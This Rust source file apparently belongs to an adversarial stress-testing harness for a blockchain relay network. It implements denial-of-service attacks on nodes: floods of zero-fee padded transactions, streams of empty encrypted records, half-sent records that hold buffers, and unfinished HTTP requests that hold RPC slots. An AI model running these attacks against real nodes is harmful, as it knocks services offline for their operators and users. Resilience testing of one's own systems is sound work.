//! Attacks below the level of messages, on a node's sockets, buffers and ciphers.

use std::io;
use std::net::SocketAddr;
use std::sync::{Arc, Mutex};
use std::time::Duration;

use ferro_chain::Tx;
use ferro_chain::wallet::{TxBuilder, Utxo};
use ferro_relay::Purpose;
use ferro_relay::courier::{CourierMessage, ParcelId, Priority};
use ferro_relay::gossip::{GossipMessage, Salt};
use ferro_relay::wire::Message;
use tokio::io::{AsyncReadExt, AsyncWriteExt};
use tokio::task::{JoinSet, spawn_blocking};
use tokio::time::{Instant, sleep, sleep_until, timeout};

use super::connection::{self, Cipher, Writer};
use super::meter::Meter;
use super::{Brief, Kind};

/// The wait before a connection that ended is made again.
const REDIAL: Duration = Duration::from_millis(100);
/// Often enough to take all of a node's RPC slots again within a second.
const RPC_DIAL_GAP: Duration = Duration::from_micros(1_000_000 / 4_500);
/// The most that one record carries, rounded down to whole segment headers.
const FULL_RECORD_BYTES: usize = 65_518;

/// The distinct transactions that a flood of bytes goes round.
const FLOOD_TXS: usize = 256;
/// A flooder that is not read for this long hangs up, and comes back as somebody else.
const FLOOD_PATIENCE: Duration = Duration::from_millis(500);

/// A stream's records are made beforehand, so that the socket stays full. That stops after this long,
/// since a node closes a link that does not answer its pings.
const STREAM_PREPARATION: Duration = Duration::from_secs(3);
const STREAM_BATCH: usize = 100_000;
/// Full records that go first, so that the kernel widens the victim's receive buffer.
const WARM_UP_RECORDS: usize = 500;
const STREAM_PATIENCE: Duration = Duration::from_secs(15);

/// What all the attackers of one node share.
struct Siege {
    kind: Kind,
    node: SocketAddr,
    rpc: SocketAddr,
    is_builder: bool,
    network: u64,
    meter: Arc<Meter>,
    flood: Arc<[Tx]>,
    /// The bytes of a flood each second, or the records of a stream.
    rate: usize,
    /// When the flood's next transaction is due.
    flood_clock: Mutex<Instant>,
}

/// Keeps `links_each` attackers at each target, until it is dropped.
pub(super) async fn run(brief: &Brief, rpc_ports: &[SocketAddr], meter: &Arc<Meter>) {
    let coins = brief.coins.clone().take(if brief.kind == Kind::Bytes { FLOOD_TXS } else { 0 });
    let heavy = |coin| TxBuilder::new([Utxo::genesis(coin)]).pad(99_000).ecdsa().build();
    let flood: Arc<[Tx]> = coins.map(heavy).collect();
    let mut seats = JoinSet::new();
    for (node, rpc) in brief.targets.iter().zip(rpc_ports) {
        let siege = Arc::new(Siege {
            kind: brief.kind,
            node: node.address,
            rpc: *rpc,
            is_builder: brief.is_builder(*node),
            network: brief.settings.membership.network.id,
            meter: meter.clone(),
            flood: flood.clone(),
            rate: 1_000_000 * brief.per_second as usize,
            flood_clock: Mutex::new(Instant::now()),
        });
        (0..brief.links_each).for_each(|seat| _ = seats.spawn(siege.clone().fill_seat(seat)));
    }
    seats.join_all().await;
}

impl Siege {
    async fn fill_seat(self: Arc<Self>, seat: usize) {
        for life in 0.. {
            _ = match self.kind {
                Kind::Bytes => self.flood(seat, life).await,
                Kind::EmptyRecords => self.stream_empty_records(life).await,
                Kind::CourierMemory => self.hold_half_a_record().await,
                _ => self.hold_rpc_slot().await,
            };
            sleep(REDIAL).await;
        }
    }

    /// Pushes and offers transactions that pay nothing. At a builder most go by courier.
    async fn flood(&self, seat: usize, life: usize) -> io::Result<()> {
        let is_courier = self.is_builder && !seat.is_multiple_of(4);
        let (mut reader, mut writer, _live) = self.meter.dial(self.node).await?;
        self.greet(&mut writer, is_courier).await?;
        let write = async {
            for (serial, tx) in
                (0..).zip(self.flood.iter().cycle().skip((seat * 8 + life) % FLOOD_TXS))
            {
                sleep_until(self.flood_turn(tx.size())).await;
                let message: Message = match is_courier {
                    true => {
                        let id = ParcelId { priority: Priority(u32::MAX), serial };
                        CourierMessage::Offer(id, [tx.clone()].into()).into()
                    }
                    false => GossipMessage::Push([tx.clone()].into_iter().collect()).into(),
                };
                let bytes = timeout(FLOOD_PATIENCE, writer.send(&message)).await?? as u64;
                self.meter.note("flood_bytes", bytes);
                self.meter.note("bytes_written", bytes);
            }
            Ok(())
        };
        tokio::select! {
            () = reader.await_end() => Ok(()),
            written = write => written,
        }
    }

    /// When a transaction of this size may leave. Time that was lost is made up for a second.
    fn flood_turn(&self, bytes: u32) -> Instant {
        let mut clock = self.flood_clock.lock().expect("nothing panics while it holds the clock");
        let cost = Duration::from_secs_f64(f64::from(bytes) / self.rate as f64);
        *clock = (*clock + cost).max(Instant::now() - Duration::from_secs(1));
        *clock
    }

    /// Nothing in the stream counts as a message. Lives differ in length, in whether they warm up,
    /// and in whether they greet the node first, in case one of those gets a link cut off.
    async fn stream_empty_records(&self, life: usize) -> io::Result<()> {
        let (mut reader, mut writer, _live) = self.meter.dial(self.node).await?;
        if life % 5 < 2 {
            self.greet(&mut writer, self.is_builder).await?;
        }
        let warm_up = if life % 3 == 2 { 0 } else { WARM_UP_RECORDS };
        let records = self.rate / if life.is_multiple_of(4) { 8 } else { 1 };
        let cipher = writer.cipher.clone();
        let write = async {
            for (count, batch) in spawn_blocking(move || prepare(cipher, warm_up, records)).await? {
                timeout(STREAM_PATIENCE, writer.socket.write_all(&batch)).await??;
                self.meter.note("empty_records", count as u64);
                self.meter.note("bytes_written", batch.len() as u64);
            }
            // Hanging up at once would throw away what the node has not read yet.
            sleep(Duration::from_millis(500)).await;
            Ok(())
        };
        tokio::select! {
            () = reader.await_end() => Ok(()),
            written = write => written,
        }
    }

    /// Sends one record of the largest size and all but a byte of another, and then nothing.
    async fn hold_half_a_record(&self) -> io::Result<()> {
        let (mut reader, mut writer, _live) = self.meter.dial(self.node).await?;
        self.greet(&mut writer, true).await?;
        // A segment with a ping, and then segments of no length.
        let mut plain = b"\x0a\x00\x06\0\0\0\x00\x02\0\0\0\0".to_vec();
        plain.resize(FULL_RECORD_BYTES, 0);
        let mut wire = Vec::new();
        writer.cipher.append_record(&plain, &mut wire);
        plain.fill(0);
        writer.cipher.append_record(&plain, &mut wire);
        writer.socket.write_all(&wire[..wire.len() - 1]).await?;
        self.meter.note("bytes_written", wire.len() as u64 - 1);
        self.meter.note("links_held", 1);
        drop((plain, wire));
        reader.await_end().await;
        Ok(())
    }

    /// Begins a request, with no password, and never finishes its head.
    async fn hold_rpc_slot(&self) -> io::Result<()> {
        const HEAD: &[u8] = b"POST / HTTP/1.1\r\nX: ";
        self.meter.await_turn(self.rpc, RPC_DIAL_GAP).await;
        let mut stream = connection::connect(self.rpc).await?;
        let _live = self.meter.connected();
        stream.write_all(HEAD).await?;
        self.meter.note("bytes_written", HEAD.len() as u64);
        self.meter.note("links_held", 1);
        while stream.read(&mut [0; 256]).await? > 0 {}
        Ok(())
    }

    async fn greet(&self, writer: &mut Writer, is_courier: bool) -> io::Result<()> {
        let purpose = if is_courier { Purpose::Courier } else { Purpose::Gossip };
        writer.send(&connection::hello(self.network, purpose)).await?;
        if !is_courier {
            writer.send(&GossipMessage::Open(Salt(1)).into()).await?;
            writer.send(&GossipMessage::Floor { sat_per_kvb: 0 }.into()).await?;
        }
        Ok(())
    }
}

/// A stream's bytes in batches, each with the number of empty records in it.
fn prepare(mut cipher: Cipher, warm_up: usize, records: usize) -> Vec<(usize, Vec<u8>)> {
    let (start, mut full) = (Instant::now(), Vec::new());
    let empty_segments = vec![0; FULL_RECORD_BYTES];
    (0..warm_up).for_each(|_| cipher.append_record(&empty_segments, &mut full));
    let mut batches = vec![(0, full)];
    while batches.len() <= records / STREAM_BATCH && start.elapsed() < STREAM_PREPARATION {
        let mut batch = Vec::with_capacity(18 * STREAM_BATCH);
        (0..STREAM_BATCH).for_each(|_| cipher.append_record(&[], &mut batch));
        batches.push((STREAM_BATCH, batch));
    }
    batches
}
